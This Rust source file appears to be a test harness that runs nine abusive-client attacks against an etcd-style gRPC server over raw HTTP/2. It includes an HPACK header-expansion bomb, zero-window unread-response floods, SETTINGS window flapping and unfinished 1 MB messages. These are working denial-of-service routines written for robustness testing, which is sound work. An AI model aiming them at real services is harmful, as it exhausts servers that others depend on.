//! Abusive clients. Each attack writes raw HTTP/2 frames from its own threads until stopped. None
//! goes beyond what an etcd client could send by mistake.

use std::io;
use std::net::SocketAddr;
use std::sync::atomic::{AtomicBool, Ordering};
use std::sync::{Arc, Mutex};
use std::thread::JoinHandle;
use std::time::Duration;

use prost::Message;
use proto::etcdserverpb as pb;
use testkit::raw::{END_HEADERS, END_STREAM, Raw, frame, kind, open, setting};

const RANGE: &str = "/etcdserverpb.KV/Range";
const PUT: &str = "/etcdserverpb.KV/Put";
const WATCH: &str = "/etcdserverpb.Watch/Watch";
const DEFRAGMENT: &str = "/etcdserverpb.Maintenance/Defragment";

#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Fill {
    Nothing,
    /// This many 1 MiB values under `large/`.
    Large(usize),
    /// This many small keys under `many/`.
    Many(usize),
}

#[derive(Clone, Copy, Debug)]
pub struct Attack {
    pub name: &'static str,
    pub about: &'static str,
    pub fill: Fill,
    /// Number of attacking connections, one thread each.
    pub clients: usize,
    run: fn(&Context) -> io::Result<()>,
}

#[derive(Clone, Debug)]
pub struct Context {
    addr: SocketAddr,
    stop: Arc<AtomicBool>,
}

impl Context {
    fn is_over(&self) -> bool {
        self.stop.load(Ordering::Relaxed)
    }

    fn rest(&self) {
        while !self.is_over() {
            std::thread::sleep(Duration::from_millis(20));
        }
    }

    /// Connects with a flow-control window of zero, so the server cannot send responses.
    fn zero_window(&self) -> io::Result<Raw> {
        Raw::connect(self.addr, &[(setting::INITIAL_WINDOW_SIZE, 0)])
    }
}

pub const ALL: &[Attack] = &[
    Attack {
        name: "large-answers",
        about: "8 connections with large windows request 40 MB, wait, and read it all at once",
        fill: Fill::Large(40),
        clients: 8,
        run: large_answers,
    },
    Attack {
        name: "settings-flap",
        about: "8 connections with 20,000 open watch streams each keep resizing their window",
        fill: Fill::Nothing,
        clients: 8,
        run: settings_flap,
    },
    Attack {
        name: "header-blocks",
        about: "200 connections send requests of 16 bytes of HPACK that expand to 62 KB",
        fill: Fill::Nothing,
        clients: 200,
        run: header_blocks,
    },
    Attack {
        name: "unfinished-messages",
        about: "60 connections start 40 puts of 1 MB each and finish none",
        fill: Fill::Nothing,
        clients: 60,
        run: unfinished_messages,
    },
    Attack {
        name: "unread-answers",
        about: "100 connections with zero windows repeatedly request 40 MB",
        fill: Fill::Large(40),
        clients: 100,
        run: unread_answers,
    },
    Attack {
        name: "unread-burst",
        about: "a connection with zero windows requests 5 MB 400 times in one burst",
        fill: Fill::Large(5),
        clients: 1,
        run: unread_burst,
    },
    Attack {
        name: "watch-requests",
        about: "8 connections keep requesting watch progress and never read",
        fill: Fill::Nothing,
        clients: 8,
        run: watch_requests,
    },
    Attack {
        name: "sorted-ranges",
        about: "150 connections concurrently request 300,000 keys sorted by mod revision",
        fill: Fill::Many(300_000),
        clients: 150,
        run: sorted_ranges,
    },
    Attack {
        name: "defragment",
        about: "4 connections request defragmentation back to back",
        fill: Fill::Large(40),
        clients: 4,
        run: defragment,
    },
];

#[derive(Debug)]
pub struct Running {
    stop: Arc<AtomicBool>,
    threads: Vec<JoinHandle<()>>,
    failed: Arc<Mutex<Vec<String>>>,
}

impl Attack {
    pub fn begin(&self, addr: SocketAddr) -> Running {
        let ground = Context {
            addr,
            stop: Arc::default(),
        };
        let failed: Arc<Mutex<Vec<String>>> = Arc::default();
        let run = self.run;
        let threads = (0..self.clients).map(|_| {
            let (ground, failed) = (ground.clone(), failed.clone());
            std::thread::spawn(move || {
                // The server may close an abusive connection; reconnect and continue.
                while !ground.is_over() {
                    if let Err(error) = run(&ground)
                        && let Ok(mut failed) = failed.lock()
                        && failed.len() < 1000
                    {
                        failed.push(error.to_string());
                    }
                    std::thread::sleep(Duration::from_millis(5));
                }
            })
        });
        Running {
            threads: threads.collect(),
            stop: ground.stop.clone(),
            failed,
        }
    }
}

impl Running {
    /// Stops the attack and returns how many of its connections the server closed.
    pub fn end(mut self) -> usize {
        self.stop();
        self.failed.lock().map_or(0, |failed| failed.len())
    }

    fn stop(&mut self) {
        self.stop.store(true, Ordering::Relaxed);
        for thread in self.threads.drain(..) {
            // Errors are in `failed`.
            let _ = thread.join();
        }
    }
}

impl Drop for Running {
    fn drop(&mut self) {
        self.stop();
    }
}

fn message(message: &impl Message) -> Vec<u8> {
    let body = message.encode_to_vec();
    let mut out = vec![0];
    out.extend((body.len() as u32).to_be_bytes());
    out.extend(body);
    out
}

/// A range over the first `mb` values.
fn large(mb: usize) -> Vec<u8> {
    message(&pb::RangeRequest {
        key: "large/".into(),
        range_end: format!("large/{mb:03}").into(),
        ..Default::default()
    })
}

fn large_answers(ground: &Context) -> io::Result<()> {
    let settings = [
        (setting::INITIAL_WINDOW_SIZE, 9 << 20),
        (setting::MAX_FRAME_SIZE, (1 << 24) - 1),
    ];
    let mut raw = Raw::connect(ground.addr, &settings)?;
    raw.window(0, 1 << 28)?;
    while !ground.is_over() {
        let stream = raw.call(RANGE, &large(40), true)?;
        std::thread::sleep(Duration::from_millis(200));
        raw.ping(*b"12345678")?;
        raw.read_to_end(stream)?;
    }
    Ok(())
}

fn settings_flap(ground: &Context) -> io::Result<()> {
    const STREAMS: u32 = 20_000;
    let mut raw = Raw::connect(ground.addr, &[])?;
    raw.set_read_timeout(Duration::from_secs(120))?;
    let mut burst = Vec::new();
    for number in 0..STREAMS {
        burst.extend(open(1 + 2 * number, WATCH));
        if burst.len() > 60_000 {
            raw.send(&burst)?;
            burst.clear();
        }
        if ground.is_over() {
            return Ok(());
        }
    }
    raw.send(&burst)?;
    let flap: Vec<u8> = [65_535_u32, 65_534]
        .iter()
        .flat_map(|window| {
            let mut payload = setting::INITIAL_WINDOW_SIZE.to_be_bytes().to_vec();
            payload.extend(window.to_be_bytes());
            frame(kind::SETTINGS, 0, 0, &payload)
        })
        .collect();
    let flaps = flap.repeat(100);
    while !ground.is_over() {
        raw.send(&flaps)?;
        raw.ping(*b"flapflap")?;
        raw.read_to_pong(*b"flapflap", false)?;
    }
    Ok(())
}

fn header_blocks(ground: &Context) -> io::Result<()> {
    const VALUE: usize = 3900;
    let mut raw = Raw::connect(ground.addr, &[])?;
    // Add a long value to the HPACK dynamic table.
    let mut first = vec![0x40, 1, b'x', 0x7f];
    let mut rest = VALUE - 127;
    while rest >= 128 {
        first.push((rest % 128) as u8 | 0x80);
        rest /= 128;
    }
    first.push(rest as u8);
    first.extend(std::iter::repeat_n(b'v', VALUE));
    raw.send(&frame(kind::HEADERS, END_HEADERS | END_STREAM, 1, &first))?;
    // Each of these bytes then expands to that whole entry.
    let bomb = [0x80 | 62_u8; 16];
    let mut stream = 3;
    while !ground.is_over() {
        let mut burst = Vec::new();
        for _ in 0..200 {
            let flags = END_HEADERS | END_STREAM;
            burst.extend(frame(kind::HEADERS, flags, stream, &bomb));
            stream += 2;
        }
        raw.send(&burst)?;
        raw.ping(*b"headers!")?;
        raw.read_to_pong(*b"headers!", false)?;
    }
    Ok(())
}

fn unfinished_messages(ground: &Context) -> io::Result<()> {
    let put = message(&pb::PutRequest {
        key: "unfinished".into(),
        value: vec![b'u'; 1 << 20].into(),
        ..Default::default()
    });
    let mut raw = Raw::connect(ground.addr, &[])?;
    raw.set_write_timeout(Duration::from_millis(500))?;
    for _ in 0..40 {
        if ground.is_over() || raw.call(PUT, &put[..put.len() - 1], false).is_err() {
            break;
        }
    }
    ground.rest();
    Ok(())
}

fn unread_answers(ground: &Context) -> io::Result<()> {
    let mut raw = ground.zero_window()?;
    raw.set_write_timeout(Duration::from_millis(500))?;
    let ask = large(40);
    for _ in 0..200 {
        if ground.is_over() || raw.call(RANGE, &ask, true).is_err() {
            break;
        }
        std::thread::sleep(Duration::from_millis(20));
    }
    ground.rest();
    Ok(())
}

fn unread_burst(ground: &Context) -> io::Result<()> {
    let mut raw = ground.zero_window()?;
    raw.set_write_timeout(Duration::from_millis(500))?;
    let ask = large(5);
    for _ in 0..400 {
        if raw.call(RANGE, &ask, true).is_err() {
            break;
        }
    }
    ground.rest();
    Ok(())
}

fn watch_requests(ground: &Context) -> io::Result<()> {
    let progress = message(&pb::WatchRequest {
        request_union: Some(pb::watch_request::RequestUnion::ProgressRequest(
            pb::WatchProgressRequest {},
        )),
    });
    let mut raw = ground.zero_window()?;
    raw.set_write_timeout(Duration::from_millis(500))?;
    let stream = raw.call(WATCH, &progress, false)?;
    let burst = frame(kind::DATA, 0, stream, &progress.repeat(1000));
    // Go idle if the server applies backpressure and the write times out.
    while !ground.is_over() && raw.send(&burst).is_ok() {}
    ground.rest();
    Ok(())
}

fn sorted_ranges(ground: &Context) -> io::Result<()> {
    let ask = message(&pb::RangeRequest {
        key: "many/".into(),
        range_end: "many0".into(),
        sort_order: pb::range_request::SortOrder::Descend as i32,
        sort_target: pb::range_request::SortTarget::Mod as i32,
        ..Default::default()
    });
    let mut raw = Raw::connect(ground.addr, &[])?;
    raw.set_read_timeout(Duration::from_secs(120))?;
    while !ground.is_over() {
        let stream = raw.call(RANGE, &ask, true)?;
        raw.read_to_end(stream)?;
    }
    Ok(())
}

fn defragment(ground: &Context) -> io::Result<()> {
    let mut raw = Raw::connect(ground.addr, &[])?;
    raw.set_read_timeout(Duration::from_secs(120))?;
    let ask = message(&pb::DefragmentRequest {});
    while !ground.is_over() {
        let stream = raw.call(DEFRAGMENT, &ask, true)?;
        raw.read_to_end(stream)?;
    }
    Ok(())
}
